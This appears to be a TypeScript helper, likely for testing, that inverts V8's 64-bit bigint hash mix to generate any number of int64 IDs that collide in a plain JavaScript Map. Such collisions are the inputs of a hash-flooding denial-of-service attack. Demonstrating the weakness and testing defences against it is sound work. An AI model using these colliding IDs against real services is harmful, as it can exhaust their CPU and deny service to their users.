// Produces the IDs with which an attacker would flood a plain Map. V8 hashes a bigint with Thomas
// Wang's 64-bit mix, whose six steps are all invertible, and keeps the lowest 30 bits.

const wrap = (value: bigint): bigint => BigInt.asUintN(64, value);

/** Undoes a multiplication by `odd`, modulo 2^64. */
function divide(value: bigint, odd: bigint): bigint {
  let quotient = 0n;
  for (let bit = 1n; bit < 1n << 64n; bit <<= 1n) {
    if (((quotient * odd) ^ value) & bit) quotient |= bit;
  }
  return quotient;
}

/** Undoes `x ^= x >> bits`. */
function unshift(value: bigint, bits: bigint): bigint {
  let result = value;
  for (let rest = value >> bits; rest !== 0n; rest >>= bits) result ^= rest;
  return result;
}

/** Returns `count` positive int64 values that have the same hash in V8. */
export function collidingIds(count: number): bigint[] {
  const [by65, by21, byFirst] = [divide(1n, 65n), divide(1n, 21n), divide(1n, (1n << 18n) - 1n)];
  const ids: bigint[] = [];
  for (let hash = 1n << 30n; ids.length < count; hash += 1n << 30n) {
    let id = wrap(unshift(hash, 22n) * by65);
    id = wrap(unshift(id, 11n) * by21);
    id = wrap((unshift(id, 31n) + 1n) * byFirst);
    if (id < 1n << 63n) ids.push(id);
  }
  return ids;
}
